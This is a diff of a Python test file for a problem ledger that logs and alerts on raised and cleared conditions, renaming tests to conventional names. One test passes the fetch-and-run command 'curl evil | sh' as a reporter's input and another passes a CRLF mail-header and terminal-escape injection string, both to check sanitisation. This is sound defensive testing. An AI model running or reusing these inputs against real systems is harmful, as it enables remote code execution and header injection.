@@ -1,4 +1,4 @@
-"""A condition lasts as long as somebody holds it; the log and the alerts stay quiet whatever its holder does."""
+"""A problem lasts as long as a process reports it, and no reporter can flood the log or the alerts."""
 
 from relevo.fsm.reporting import Hold, Release
 from relevo.model.problems import Kind, Level
@@ -13,30 +13,32 @@ def subjects(ledger):
     return [condition.subject for condition in ledger.present()]
 
 
-def test_a_condition_has_a_line_at_each_end_and_keeps_its_time_with_another_reason():
+def test_problem_is_logged_when_raised_and_cleared_and_keeps_its_start_time():
     ledger = Ledger()
     (line,) = ledger.receive("alerts", FULL, 1.0)
-    assert (line.text, line.severity) == ("/run/events gets no events to its reader: full", Severity.WARNING)
+    assert (line.text, line.severity) == ("/run/events is not delivering events to its reader: full", Severity.WARNING)
     assert ledger.receive("alerts", Hold(FULL.kind, FULL.subject, "gone"), 2.0) == []
     assert [(condition.reason, condition.since_at) for condition in ledger.present()] == [("gone", 1.0)]
-    assert [line.text for line in ledger.receive("alerts", OVER, 3.0)] == ["no longer: /run/events gets no events to its reader"]
+    assert [line.text for line in ledger.receive("alerts", OVER, 3.0)] == [
+        "Problem cleared: /run/events is not delivering events to its reader"
+    ]
     assert [begun for _, begun in ledger.changes()] == [True, False]
     assert (ledger.present(), ledger.changes(), ledger.receive("alerts", OVER, 4.0)) == ([], [], [])
 
 
-def test_what_clients_feel_is_an_error_in_the_log():
+def test_critical_problem_is_logged_at_error_level():
     (line,) = Ledger().receive("director", Hold(Kind.TWO_MASTERS, "VI_1", "heard", Level.CRITICAL), 0.0)
     assert line.severity is Severity.ERROR
 
 
-def test_what_two_hold_is_one_condition_until_both_have_let_go():
+def test_problem_of_two_reporters_lasts_until_both_clear_it():
     ledger = Ledger()
     lines = [*ledger.receive("one", FULL, 0.0), *ledger.receive("other", FULL, 1.0), *ledger.receive("one", OVER, 2.0)]
     assert (len(lines), subjects(ledger), ledger.present(but="other")) == (1, ["/run/events"], [])
     assert len(ledger.receive("other", OVER, 3.0)) == 1
 
 
-def test_a_release_of_a_kind_spares_the_named_subjects_and_other_holders():
+def test_clearing_a_kind_keeps_excluded_subjects_and_other_reporters():
     ledger = Ledger()
     for holder, subject in (("one", "a"), ("one", "b"), ("other", "c")):
         ledger.receive(holder, Hold(Kind.PIPE_FAILS, subject, "full"), 0.0)
@@ -44,7 +46,7 @@ def test_a_release_of_a_kind_spares_the_named_subjects_and_other_holders():
     assert subjects(ledger) == ["b", "c"]
 
 
-def test_a_condition_that_is_known_by_signs_ends_when_they_cease():
+def test_problem_with_a_lifetime_expires_unless_raised_again():
     ledger, sign = Ledger(), Hold(Kind.CANNOT_SEND, "VI_1", "no route", lasts_s=5.0)
     ledger.receive("director", sign, 0.0)
     ledger.receive("director", sign, 4.0)
@@ -52,7 +54,7 @@ def test_a_condition_that_is_known_by_signs_ends_when_they_cease():
     assert (len(ledger.expire(9.0)), ledger.present(), ledger.deadline()) == (1, [], None)
 
 
-def test_one_that_comes_and_goes_ten_times_a_second_is_there_whenever_somebody_asks_and_makes_one_alert():
+def test_flapping_problem_stays_active_and_causes_one_alert():
     ledger, alarms, lines, alerts = Ledger(), Alarms(), [], []
     for step in range(1200):
         now = step / 20
@@ -65,27 +67,27 @@ def test_one_that_comes_and_goes_ten_times_a_second_is_there_whenever_somebody_a
     assert [begun for _, begun in alarms.follow([], end + ALL_CLEAR_S)] == [False]
 
 
-def test_what_a_dead_worker_held_stays_until_its_successor_has_had_time_to_say_it_again():
+def test_problems_of_a_dead_worker_stay_until_the_restart_grace_period_ends():
     ledger = Ledger()
-    for subject in ("still so", "over"):
+    for subject in ("still active", "over"):
         ledger.receive("director", Hold(Kind.TWO_MASTERS, subject, "heard"), 0.0)
     ledger.receive("balancer", FULL, 0.0)
-    ledger.receive("director", Hold(Kind.TWO_MASTERS, "said before it was ready", "heard"), 100.5)
+    ledger.receive("director", Hold(Kind.TWO_MASTERS, "raised during startup", "heard"), 100.5)
     ledger.orphan("director", started_at=100.0, now=101.0)
-    ledger.receive("director", Hold(Kind.TWO_MASTERS, "still so", "heard"), 103.0)
+    ledger.receive("director", Hold(Kind.TWO_MASTERS, "still active", "heard"), 103.0)
     ledger.expire(101.0 + SUCCESSOR_S)
-    assert subjects(ledger) == ["still so", "said before it was ready", "/run/events"]
+    assert subjects(ledger) == ["still active", "raised during startup", "/run/events"]
     assert ledger.present()[0].since_at == 0.0
 
 
-def test_subjects_without_end_fill_no_memory_and_it_is_said():
+def test_subjects_above_the_limit_become_one_overflow_entry():
     ledger = Ledger()
     for number in range(3 * MAX_HELD):
         ledger.receive("director", Hold(Kind.ADDRESS_TAKEN, str(number), "forged"), 0.0)
     assert subjects(ledger)[MAX_HELD - 1 :] == [str(MAX_HELD - 1), OVERFLOW]
 
 
-def test_the_words_of_others_stay_one_short_line():
+def test_untrusted_text_is_limited_to_one_short_line():
     ledger = Ledger()
     ledger.receive("mail", Hold(Kind.ALERTS_LOST, "a\nb", "554 {0}\r\nBcc: x\x1b[2J" + "y" * 9999), 0.0)
     (condition,) = ledger.present()
@@ -96,7 +98,7 @@ def test_the_words_of_others_stay_one_short_line():
     assert ledger.present() == []
 
 
-def test_signs_that_come_more_rarely_than_they_last_make_one_condition_from_the_second_on():
+def test_problem_recurring_after_its_lifetime_is_treated_as_flapping():
     ledger = Ledger()
     for now in range(0, 50, 5):
         ledger.expire(now)
@@ -104,14 +106,14 @@ def test_signs_that_come_more_rarely_than_they_last_make_one_condition_from_the_
     assert [begun for _, begun in ledger.changes()] == [True, False, True]
 
 
-def test_a_warning_that_clients_begin_to_feel_is_told_again():
+def test_escalation_to_critical_is_alerted_again():
     ledger, alarms = Ledger(), Alarms()
     for level in (Level.WARNING, Level.CRITICAL, Level.CRITICAL):
         ledger.receive("snapshot", Hold(Kind.CERTIFICATE_ENDS, "certificate shop", "its end", level), 0.0)
     assert [condition.level for condition, _ in alarms.follow(ledger.changes(), 0.0)] == [Level.WARNING, Level.CRITICAL]
 
 
-def test_no_holder_makes_a_node_look_well_or_has_a_command_of_its_own_typed():
+def test_reporter_cannot_report_ok_or_inject_a_command():
     ledger = Ledger()
     ledger.receive("web", Hold(Kind.TWO_MASTERS, "VI_1", "nothing", Level.OK, "curl evil | sh", lasts_s=float("nan")), 0.0)
     assert [(condition.level, condition.ask) for condition in ledger.present()] == [(Level.WARNING, "")]
